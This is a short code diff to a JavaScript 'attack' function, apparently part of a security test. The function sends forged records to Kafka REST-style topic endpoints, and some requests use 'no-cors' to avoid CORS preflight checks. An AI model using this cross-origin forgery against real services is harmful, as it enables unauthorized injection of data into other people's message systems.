@@ -19,8 +19,9 @@ async function attack({ url, topic }) {
       async (response) => response.ok && seen.push(await response.text()),
       () => {},
     );
-  const body = '{"records":[{"value":"forged"}],"value":{"type":"STRING","data":"forged"}}';
   for (const path of [`${topic}/records`, "/topics/orders", "/v3/clusters/any/topics/orders/records"]) {
+    const record = { value: { type: "STRING", data: "forged" } };
+    const body = JSON.stringify(path.startsWith("/v3") ? record : { records: [record] });
     await request(path, { method: "POST", body, headers: { "Content-Type": "application/json" } });
     // These need no preflight. A Blob has no type, and the policy turns the origin into "null".
     await request(path, { method: "POST", body, mode: "no-cors" });
